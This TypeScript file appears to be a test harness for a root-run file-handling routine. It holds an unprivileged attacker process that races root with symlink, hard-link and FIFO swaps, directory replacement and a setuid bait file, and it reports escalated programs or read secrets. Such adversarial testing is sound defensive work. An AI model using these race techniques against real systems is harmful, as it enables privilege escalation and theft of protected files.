/**
 * An unprivileged user who rapidly swaps the files that root works on, with pauses that let root
 * progress: `attacker-program.ts <root> <standing> <seed>`. Prints `ready`, then a line per
 * successful exploit.
 */
import { execFileSync } from 'node:child_process';
import * as fs from 'node:fs';
import { seededRandom } from '@/common/base/random';
import { spread } from '../goal';
import { ATTACKER, FRESH, ITEM, OLD, put, SECRET, type Standing } from './race-ground';

const [, , root = '', standing = '', seed = ''] = process.argv;
const random = seededRandom(Number(seed));
const parent = process.ppid;
process.chdir(`${root}/home`);
process.setgroups?.([]);
process.setgid?.(ATTACKER);
process.setuid?.(ATTACKER);

const [item, fresh, outside] = [`${root}${ITEM}`, `site/${FRESH}`, `${root}/outside`];
const say = (line: string) => fs.writeSync(1, `${line}\n`);
const never = new Int32Array(new SharedArrayBuffer(4));
const pause = (msMax = 2, msMin = 0.005) => Atomics.wait(never, 0, 0, spread(random, msMin, msMax));
let moved = 0;

function attempt(move: () => unknown): void {
  try {
    move();
  } catch {
    // Root won the race.
  }
}

/** A root-owned directory that cannot be emptied can still be renamed. */
function clear(path: string): void {
  attempt(() => fs.unlinkSync(path));
  attempt(() => fs.rmdirSync(path));
  attempt(() => fs.renameSync(path, `site/moved-${moved++}`));
}

/** Plants a program that root might make setuid. */
function bait(path: string): void {
  put(path, 'file', OLD, 0o6755);
  const fd = fs.openSync(path, 'r');
  pause(30);
  const { uid, gid, mode } = fs.fstatSync(fd);
  fs.closeSync(fd);
  if ((uid === 0 && mode & 0o4000) || (gid === 0 && mode & 0o2000)) say('a program of root');
}

/** Replaces root's staging directory with one that the attacker owns. */
function eavesdrop(): void {
  for (let tries = 0; tries < 2_000 && !fs.existsSync(fresh); ) tries += 1;
  fs.rmdirSync(fresh);
  fs.mkdirSync(fresh);
  for (let tries = 0; tries < 1_000; tries += 1) {
    for (const name of fs.readdirSync(fresh)) {
      attempt(() => fs.readFileSync(`${fresh}/${name}`, 'utf8') === SECRET && say('a secret'));
    }
  }
}

function swapDirectory(): void {
  fs.renameSync('site', 'aside');
  fs.symlinkSync(outside, 'site');
  pause();
  fs.unlinkSync('site');
  fs.renameSync('aside', 'site');
}

const SWAPS: readonly ((path: string) => void)[] = [
  (path) => fs.symlinkSync(`${outside}/item`, path),
  (path) => fs.symlinkSync(outside, path),
  (path) => fs.linkSync(`${outside}/shared`, path),
  (path) => fs.linkSync('pipe', path),
  bait,
];
const swapping = (path: string) =>
  SWAPS.map((swap) => () => {
    clear(path);
    swap(path);
    pause();
  });
const MOVES = [...swapping(item), ...swapping(fresh), swapDirectory, eavesdrop, () => pause(50)];

fs.mkdirSync('site');
execFileSync('mkfifo', ['pipe']);
// Without this, attacks that need a hard link would fail silently.
fs.linkSync(`${outside}/shared`, item);
say('ready');
for (let restedMs = performance.now(); process.ppid === parent; ) {
  clear(item);
  clear(fresh);
  attempt(() => put(item, standing as Standing));
  pause();
  // Long enough for a whole change on a busy machine.
  if (performance.now() - restedMs > 1_000) {
    pause(1_000, 50);
    restedMs = performance.now();
  }
  attempt(MOVES[Math.floor(random.next() * MOVES.length)] ?? pause);
}
